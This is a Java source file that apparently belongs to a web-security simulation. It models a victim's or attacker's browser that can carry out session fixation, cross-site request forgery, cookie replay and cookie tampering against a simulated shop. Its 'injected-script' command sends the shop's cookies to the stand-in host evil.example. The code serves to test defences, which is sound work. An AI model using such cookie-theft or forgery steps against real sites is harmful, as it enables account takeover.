package dev.faultline.engine.web.session;

import dev.faultline.engine.web.api.HttpHeader;
import dev.faultline.engine.web.api.HttpRequest;
import dev.faultline.engine.web.api.HttpResponse;
import dev.faultline.engine.web.api.HttpUrl;
import dev.faultline.engine.web.api.SessionHandler;
import dev.faultline.engine.web.world.BrowserNode;
import dev.faultline.engine.web.world.WebCluster;
import dev.faultline.sim.kit.NearMisses;
import java.util.ArrayList;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import java.util.TreeMap;
import java.util.regex.Pattern;

/// A user's or the attacker's browser. Besides the user's own actions, it has these commands:
///
/// - `sign-in-as NAME` signs in to another account of the same person.
/// - `sign-in-elsewhere` signs in without cookies, as on a new device.
/// - `sign-in-planted` signs in on a shared computer that still has Mallory's cookie.
/// - `forged-form HOST` lets a page of that host submit an order.
/// - `forged-post PATH ORIGIN` lets a page of the blog post with that `Origin`. A sandboxed frame,
///   for example, sends `null`.
/// - `injected-script` lets a script in the shop's page send `document.cookie` to Mallory.
/// - `copy-cookie 0` uses a stolen copy of Alice's latest cookie, and `copy-cookie 1` the one
///   before it.
/// - `invent-cookie VALUE` sends Mallory's cookie with another value, and `alter-cookie N` with
///   small change number N.
final class SessionBrowserNode extends BrowserNode {

  static final HttpRequest ACCOUNT = HttpRequest.of("GET", SessionHandler.ORIGIN + "/account");
  private static final HttpRequest BLOG = HttpRequest.of("GET", "https://blog.shop.example/");

  private static final Pattern COOKIE_TEXT = Pattern.compile("[\\w-]*");

  private final String user;
  private final IssuedCookies issued;

  /// The `name=value` pairs that the browsers of one run received at their logins.
  static final class IssuedCookies {

    private final Map<String, List<String>> byUser = new TreeMap<>();

    void add(String user, String pair) {
      byUser.computeIfAbsent(user, _ -> new ArrayList<>()).addFirst(pair);
    }

    /// @param age 0 for the latest cookie of `user`
    Optional<String> get(String user, int age) {
      return byUser.getOrDefault(user, List.of()).stream().skip(age).findFirst();
    }
  }

  SessionBrowserNode(WebCluster cluster, String user, IssuedCookies issued) {
    super(cluster);
    this.user = user;
    this.issued = issued;
  }

  @Override
  protected void onCommand(String command) {
    String[] words = command.split(" ", -1);
    switch (words[0]) {
      case "sign-in" -> fetch(loginForm(user), this::remember);
      case "sign-in-as" -> fetch(loginForm(words[1]), this::remember);
      case "sign-in-elsewhere" -> sendRaw(loginForm(user), this::remember);
      case "sign-in-planted" ->
          issued
              .get("mallory", 0)
              .ifPresent(
                  pair -> sendRaw(loginForm(user).withHeader("Cookie", pair), this::remember));
      case "view-account" -> open(ACCOUNT);
      case "place-order" -> open(post("/orders"));
      case "sign-out" -> open(post(SessionShopHandler.LOGOUT));
      case "sign-out-everywhere" -> open(post(SessionShopHandler.LOGOUT_EVERYWHERE));
      case "view-blog" -> open(BLOG);
      case "view-over-http" -> open(HttpRequest.of("GET", "http://shop.example/account"));
      case "forged-form" -> {
        HttpUrl page = new HttpUrl("https", words[1], "/", "");
        note("session.form", words[1]);
        fetchFrom(page, /* isNavigation= */ true, post("/orders"), _ -> {});
      }
      case "forged-post" -> {
        HttpRequest form = post(words[1]).withHeader("Origin", words[2]);
        String cookies = jar().header(form, BLOG.url(), /* isNavigation= */ true, nowSeconds());
        sendRaw(withHeaderIfRoom(form, "Cookie", cookies), _ -> {});
      }
      case "injected-script" -> {
        String cookies = jar().visibleToScript(ACCOUNT.url(), nowSeconds());
        String body = cookies.substring(0, Math.min(cookies.length(), HttpHeader.MAX_CHARACTERS));
        HttpRequest upload = HttpRequest.of("POST", "https://evil.example/").withBody(body);
        fetchFrom(ACCOUNT.url(), /* isNavigation= */ false, upload, _ -> {});
      }
      case "copy-cookie" ->
          issued.get("alice", Integer.parseInt(words[1])).ifPresent(this::useStolenCookie);
      case "invent-cookie" ->
          issued.get(user, 0).ifPresent(pair -> useCookie(pair.split("=", 2)[0] + "=" + words[1]));
      case "alter-cookie" ->
          issued
              .get(user, 0)
              .ifPresent(pair -> useCookie(altered(pair, Integer.parseInt(words[1]))));
      default -> super.onCommand(command);
    }
  }

  /// The cookie with another name or value, or unchanged next to an unrelated one.
  private static String altered(String pair, int change) {
    int value = pair.indexOf('=') + 1;
    List<String> all = new ArrayList<>(List.of("x" + pair, "a=b; " + pair, pair + "; a=b"));
    NearMisses.of(pair.substring(value), COOKIE_TEXT.asMatchPredicate())
        .forEach(it -> all.add(pair.substring(0, value) + it));
    return all.get(change % all.size());
  }

  private void useStolenCookie(String pair) {
    note("session.copied", "Alice");
    useCookie(pair);
  }

  private void useCookie(String pair) {
    sendRaw(ACCOUNT.withHeader("Cookie", pair), _ -> {});
  }

  private void remember(HttpResponse response) {
    response.header("Set-Cookie").ifPresent(header -> issued.add(user, header.split(";", 2)[0]));
  }

  private static HttpRequest loginForm(String account) {
    return post(SessionShopHandler.LOGIN)
        .withBody("user=" + account + "&password=" + SessionShopHandler.password(account));
  }

  private static HttpRequest post(String path) {
    return HttpRequest.of("POST", SessionHandler.ORIGIN + path);
  }
}
